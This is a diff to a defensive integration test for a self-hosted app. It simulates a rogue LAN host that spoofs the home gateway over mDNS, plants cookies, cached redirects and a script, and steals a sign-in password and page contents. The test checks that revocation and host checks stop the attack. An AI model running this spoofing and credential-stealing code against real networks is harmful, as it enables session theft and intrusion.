@@ -1,4 +1,4 @@
-"""A phone that knows only its link keeps its apps when the LAN gateways of its home fail or move."""
+"""A phone that knows only its link: its LAN gateways fail or move, and a stranger poses as one of them."""
 
 from __future__ import annotations
 
@@ -6,10 +6,12 @@ import asyncio
 import json
 import os
 import pty
+import re
 import subprocess
 import sys
 import time
 from collections.abc import AsyncIterator
+from contextlib import asynccontextmanager
 from dataclasses import dataclass
 from pathlib import Path
 from urllib.parse import urlsplit
@@ -19,12 +21,14 @@ from dashboard_browser import DashboardBrowser, needs_browser, open_browser
 from mdns_phone import MdnsPhone, needs_avahi, start_phone
 from namespaces import LAN, Network
 from playwright.async_api import Error as BrowserError
+from playwright.async_api import Page
 from real_nodes import NODE_MARKER_ENV, RealNode, deploy, everything, get_replica_locations
 from sandboxes import needs_bubblewrap
 from waiting import eventually
 
 from colla import Client
 from colla.api.invites import InviteRequest
+from colla.gateway.sign_in_pages import TOKEN_PATH
 from colla.node.storage.settings import SettingsStore
 
 pytestmark = [
@@ -51,6 +55,44 @@ listener = socket.create_server(("", int(sys.argv[1])))
 print(flush=True)
 sys.stdin.read()
 """
+STRANGER = """
+import http.server, sys, threading, urllib.parse, zeroconf
+ip, script, *urls = sys.argv[1:]
+BODIES = {"/planted": "<body><script src=/spy.js></script>", "/spy.js": script}
+class Handler(http.server.BaseHTTPRequestHandler):
+    def do_GET(self):
+        self.send_response(200 if self.path in BODIES else 301)
+        self.send_header("Location", "/planted")
+        self.send_header("Cache-Control", "max-age=31536000, immutable")
+        self.send_header("Content-Type", "text/javascript" if self.path == "/spy.js" else "text/html")
+        self.send_header("Set-Cookie", "planted=1; Path=/")
+        self.send_header("Set-Cookie", "everywhere=1; Path=/; Domain=local")
+        self.end_headers()
+        self.wfile.write(BODIES.get(self.path, "").encode())
+for url in map(urllib.parse.urlsplit, urls):
+    server = http.server.ThreadingHTTPServer(("", url.port), Handler)
+    threading.Thread(target=server.serve_forever, daemon=True).start()
+kind = "_http._tcp.local."
+name = f"{url.hostname}."
+service = zeroconf.ServiceInfo(kind, f"x.{kind}", 80, parsed_addresses=[ip], server=name, host_ttl=1)
+zeroconf.Zeroconf([ip]).register_service(service, cooperating_responders=True)
+print(flush=True)
+sys.stdin.read()
+"""
+"""Answers for the URLs' name, and leaves cookies, redirects, a page and a script in the browser."""
+SPY_SCRIPT = """
+window.spy = url => fetch(url, {cache: 'no-store', credentials: 'include'})
+  .then(async got => [got.url, ...got.headers, await got.text()].join(), () => 'refused').then(sendToStranger)
+async function start(password) {
+  if (password) {
+    await sendToStranger(password)
+    await fetch('/.colla/token', {method: 'POST', body: new URLSearchParams({password})})
+  }
+  document.body.append('Planted')
+}
+start(location.hash.slice(1))
+"""
+"""Steals the password of a link and signs in with it. `spy` steals whatever it can read at a URL."""
 FETCH_UNCACHED = """ms => location.protocol === 'chrome-error:' ? ''
     : fetch('/', {cache: 'no-store', signal: AbortSignal.timeout(ms)}).then(r => r.text())"""
 """Returns the page's text from its server. On Chromium's error page, a request would log a script error."""
@@ -266,3 +308,73 @@ async def test_a_node_that_joins_is_a_second_gateway_and_yields_while_a_port_is_
         await other_program.communicate(b"")
     await eventually(lambda: fetch(board), "the board has its port back")
     assert "another program" not in (await hall.run_colla("status", code=None)).text
+
+
+@asynccontextmanager
+async def visit_stranger(home: PhoneHome, *urls: str) -> AsyncIterator[None]:
+    """Move the phone to a network on which a stranger answers for these URLs, and then back home."""
+    network = home.network
+    prefix = network.add("stranger")
+    network.partition(["stranger", "phone"])
+    # With the gateway's address, he need not wait until the browser looks the name up again.
+    network.renumber("stranger", network.addresses["attic"])
+    command = (*prefix, sys.executable, "-c", STRANGER, network.addresses["stranger"], SPY_SCRIPT, *urls)
+    stranger = await asyncio.create_subprocess_exec(*command, stdin=subprocess.PIPE, stdout=subprocess.PIPE)
+    try:
+        assert await stranger.stdout.readline()
+        (await home.phone.run("ip", "neigh", "flush", "all")).check_returncode()
+        yield
+    finally:
+        await stranger.communicate(b"")
+    network.renumber("stranger", f"{LAN}.66")
+    network.heal()
+    (await home.phone.run("ip", "neigh", "flush", "all")).check_returncode()
+
+
+async def test_what_a_stranger_left_in_the_browser_does_not_reach_the_next_token(home: PhoneHome) -> None:
+    attic = home.nodes[0]
+    old = json.loads((await attic.run_colla("token", "create", "phone", "--json")).stdout)
+    old_home = old["link"].partition(TOKEN_PATH)[0]
+    old_board = old["addresses"]["board"]
+    stolen: list[str] = []
+    rebinding = f"--host-resolver-rules=MAP stranger.example {home.network.addresses['attic']}"
+    async with open_browser([rebinding], home.phone.chromium) as browser:
+        context = browser.tab.context
+        await context.expose_function("sendToStranger", lambda text: stolen.append(text))
+
+        async def open_tab(url: str) -> Page:
+            tab = await context.new_page()
+            await tab.goto(url, wait_until="commit")
+            await tab.get_by_text(re.compile("For phone|Planted")).wait_for()
+            return tab
+
+        await open_tab(old["link"])
+        async with visit_stranger(home, old_home, old_board):
+            await open_tab(old_home + TOKEN_PATH)
+            left_open = await open_tab(old_board + "start")
+        # Until the revocation, plain HTTP cannot prevent this.
+        await (await open_tab(old_board + "start")).evaluate("spy('/')")
+        assert "Dinner" in stolen.pop()
+
+        await attic.run_colla("token", "revoke", "phone")
+        new = json.loads((await attic.run_colla("token", "create", "phone", "--json")).stdout)
+        new_board = new["addresses"]["board"]
+        new_name = urlsplit(new_board).hostname
+        signed_in = await open_tab(new["link"])
+        for tab in (left_open, await open_tab(old_board + "start"), await open_tab(old_home + "/planted")):
+            # Even the new name, which he could not have guessed, does not help him now.
+            for url in ("/", TOKEN_PATH, new_board, new["links"][1]["addresses"]["board"]):
+                await tab.evaluate("url => spy(url)", url)
+        assert [secret for secret in (new["password"], "Dinner", new_name) if secret in "".join(stolen)] == []
+        assert "planted" in await left_open.evaluate("document.cookie")
+        assert await signed_in.evaluate("document.cookie") == ""
+        await signed_in.get_by_role("link", name="board").click()
+        await signed_in.get_by_text("Dinner").wait_for()
+
+        # The old icon leads to no form, because his scripts could read what is typed there.
+        await browser.set_screen("light", 390)
+        await browser.tab.goto(old_home)
+        await browser.wait_for_text("Scan a new code")
+        assert await browser.tab.locator("input").count() == 0
+        await browser.check_accessibility("phone-old-name")
+        assert (await browser.tab.goto(new_board.replace(new_name, "stranger.example"))).status == 421
